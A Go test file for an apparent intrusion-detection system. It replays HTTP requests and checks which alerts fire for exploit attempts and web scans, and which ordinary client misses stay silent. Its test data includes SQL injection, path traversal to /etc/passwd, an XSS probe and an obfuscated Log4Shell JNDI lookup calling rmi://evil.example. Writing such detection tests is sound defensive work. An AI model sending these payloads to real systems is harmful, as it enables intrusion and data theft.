package scenarios

import (
	"fmt"
	"hash/crc32"
	"net/netip"
	"slices"
	"strings"
	"testing"
	"time"

	"fengsui/analyze/alert"
	"fengsui/analyze/dnswatch"
	"fengsui/analyze/scenario"
	"fengsui/capture/event"
	"fengsui/capture/logs"
	"fengsui/capture/normalize"
	"fengsui/internal/chinatime"
)

// webCase describes 40 requests of one client. In target, NUMBER, HASH and WORD differ in each request.
type webCase struct {
	want, method, target string
	status               int
	referrer, agent      string
}

const webRequests = 40

func (c webCase) expandTarget(i int) string {
	hash := crc32.ChecksumIEEE([]byte{byte(i)})
	word := "word" + string(rune('g'+i/20)) + string(rune('g'+i%20))
	return strings.NewReplacer("NUMBER", fmt.Sprint(7000+i), "HASH", fmt.Sprintf("%08x-%08x", hash, ^hash), "WORD", word).
		Replace(c.target)
}

func (c webCase) replayPackets(t *testing.T) string {
	r := newRecording()
	r.repeat(webRequests, 0, func(i int) {
		request := fmt.Sprintf(">%s %s HTTP/1.1\r\nHost: oa.example\r\nReferer: %s\r\nUser-Agent: %s\r\n\r\n",
			c.method, c.expandTarget(i), c.referrer, c.agent)
		r.sendTCP(80, request, fmt.Sprintf("<HTTP/1.1 %d X\r\nContent-Length: 0\r\n\r\n", c.status))
	})
	return r.replay(t)
}

func (c webCase) replayLog(t *testing.T, reader *normalize.Reader) string {
	model, err := dnswatch.Shipped()
	if err != nil {
		t.Fatal(err)
	}
	var names []string
	detector := scenario.NewDetector(List(nil), scenario.Site{Inside: netip.Addr.IsPrivate}, model, &scenario.Memory{})
	evaluator := detector.NewJudge(func(a *alert.Alert) { names = append(names, a.Rule) })
	now := time.Date(2026, 12, 7, 10, 0, 0, 0, chinatime.Zone())
	for i := range webRequests {
		line := fmt.Appendf(nil, `10.1.1.10 - - [07/Dec/2026:10:00:00 +0800] "%s %s HTTP/1.1" %d 5 "%s" "%s"`,
			c.method, c.expandTarget(i), c.status, c.referrer, c.agent)
		var header logs.Header
		var e event.Event
		header.Read(line, now, chinatime.Zone())
		e.Reset("", now)
		reader.Line(line, &header, normalize.Hints{Received: now}, &e)
		evaluator.Event(&e)
	}
	slices.Sort(names)
	return strings.Join(slices.Compact(names), " ")
}

func checkWebCases(t *testing.T, cases []webCase) {
	t.Helper()
	packs, err := normalize.Compile(normalize.Builtin())
	if err != nil {
		t.Fatal(err)
	}
	reader := normalize.NewReader(normalize.NewPacks(packs))
	for _, c := range cases {
		if got := c.replayPackets(t); got != c.want {
			t.Errorf("%s %s in packets: got %q, want %q", c.method, c.target, got, c.want)
		}
		if got := c.replayLog(t, reader); got != c.want {
			t.Errorf("%s %s in a log: got %q, want %q", c.method, c.target, got, c.want)
		}
	}
}

func TestExploitAnsweredFollowsTheWebDetector(t *testing.T) {
	const answered = "exploit-answered"
	checkWebCases(t, []webCase{
		{"", "GET", "/search?q=union%20select%20%E6%98%AF%E4%BB%80%E4%B9%88%E6%84%8F%E6%80%9D", 200, "-", "x"},
		{"", "GET", "/search?q=%2Fetc%2Fpasswd", 200, "-", "x"},
		{"", "GET", "/api/getRuntimeInfo", 200, "-", "x"},
		{"", "GET", "/docs/invokefunction.html", 200, "-", "x"},
		{"", "GET", "/a.css", 200, "http://oa.example/?id=1+union+select+1,2", "x"},
		{"", "GET", "/news?name=%3Cscript%3Ealert(1)%3C/script%3E", 200, "-", "x"},
		{"", "GET", "/news?id=1+union+select+1,2", 403, "-", "x"},
		// The web detector's own alert suffices for a probe that asks for no data.
		{"", "GET", "/news?id=1%27+or+1=1--+", 200, "-", "x"},
		{"", "GET", "/news?id=1;waitfor+delay+%270:0:5%27--", 200, "-", "x"},
		{answered, "GET", "/news?id=1+union+select+1,2", 200, "-", "x"},
		{answered, "GET", "/search?q=a%27+union+all+select+1,2--+", 200, "-", "x"},
		{answered, "GET", "/cgi-bin/.%2e/.%2e/.%2e/etc/passwd", 200, "-", "x"},
		{answered, "GET", "/get?f=../../../etc/passwd", 200, "-", "x"},
	})
}

func TestOnlyALookupMakesACallToRMIACallback(t *testing.T) {
	for target, want := range map[string]string{
		"/search?q=%24%7Bjndi%20%E6%BC%8F%E6%B4%9E": "",
		"/render?text=${${name}}":                   "",
		"/?a=${j${::-n}di:rmi://evil.example/a}":    "exploit-called-back",
	} {
		r := newRecording()
		r.between(outsider, "10.2.2.20").sendTCP(80, requestPage("GET", target, "200 OK")...)
		r.between("10.2.2.20", "10.2.2.21").sendTCP(1099, ">JRMI")
		if got := r.replay(t); got != want {
			t.Errorf("%s: got %q, want %q", target, got, want)
		}
	}
}

func TestOrdinaryMissesAreNoScan(t *testing.T) {
	const page, browser, scan = "https://oa.example/photos/", "Mozilla/5.0", "web-scan"
	const bothScans = "web-scan web-vulnerability-scan"
	checkWebCases(t, []webCase{
		{"", "GET", "/apps/photos/api/preview/NUMBER?x=256", 404, page, browser},
		{"", "GET", "/api/items/NUMBER/cover", 404, page, browser},
		{"", "GET", "/index.php/files/HASH", 403, page, browser},
		{"", "GET", "/news/content_NUMBER.html", 404, page, browser},
		{scan, "GET", "/api/items/NUMBER/cover", 404, "-", browser},
		{scan, "GET", "/apps/photos/api/preview/WORD", 404, page, browser},
		{scan, "GET", "/WORD/", 404, page, browser},
		{scan, "GET", "/api/NUMBER/WORD", 404, page, browser},
		{scan, "GET", "/folderNUMBER/", 404, page, browser},
		{scan, "GET", "/uploads/NUMBER.php", 404, page, browser},
		{scan, "GET", "/data/NUMBER.zip", 404, page, browser},

		{"", "PROPFIND", "/remote.php/dav/files/li/WORD.php", 404, "-", "mirall/3"},
		{"", "PROPFIND", "/share/WORD/.DS_Store", 404, "-", "WebDAVFS/3.0"},
		{"", "DELETE", "/share/WORD.zip", 404, "-", "davfs2"},
		{"", "LOCK", "/WORD.docx", 404, "-", "Microsoft Office"},
		{scan, "PROPFIND", "/WORD/", 404, "-", "WebDAVFS/3.0"},
		{bothScans, "PROPFIND", "/WORD/.git/config", 404, "-", "WebDAVFS/3.0"},
		{bothScans, "GET", "/WORD/.DS_Store", 404, "-", "WebDAVFS/3.0"},
		{scan, "GET", "/webdav/WORD.php", 404, "-", "WebDAVFS/3.0"},

		{"", "GET", "/fonts/WORD.eot", 404, "-", browser},
		{"", "GET", "/static/WORD.js.map", 404, "-", browser},
		{"", "GET", "/index.php/avatar/WORD/64", 404, "-", browser},
		{"", "GET", "/img/WORD.jpg!small", 404, "-", browser},
		{"", "GET", "/map/12/3345/NUMBER", 404, "-", "QGIS"},
		{scan, "GET", "/WORD.php/avatar/1", 404, "-", browser},
		{scan, "GET", "/WORD///", 404, "-", browser},

		{"", "GET", "/debian/dists/WORD/InRelease", 404, "-", "Debian APT-HTTP/1.3"},
		{"", "GET", "/WORD/./Packages.lz4", 404, "-", "Debian APT-HTTP/1.3"},
		{"", "GET", "/simple/WORD/", 404, "-", "pip/24.0"},
		{"", "GET", "/maven/org/WORD/1.0/WORD-1.0.pom.sha1", 404, "-", "Apache-Maven/3.9"},
		{"", "GET", "/git.example/WORD/@v/v1.0.0.zip", 404, "-", "Go-http-client/1.1"},
		{"", "GET", "/WORD", 404, "-", "npm/10.8.2 node/v22"},
		{scan, "GET", "/WORD", 404, "-", "Debian APT-HTTP/1.3"},
		{scan, "GET", "/WORD.jsp", 404, "-", "npm/10.8.2 node/v22"},
		{scan, "GET", "/WORD;/simple/", 404, "-", "pip/24.0"},
	})
}
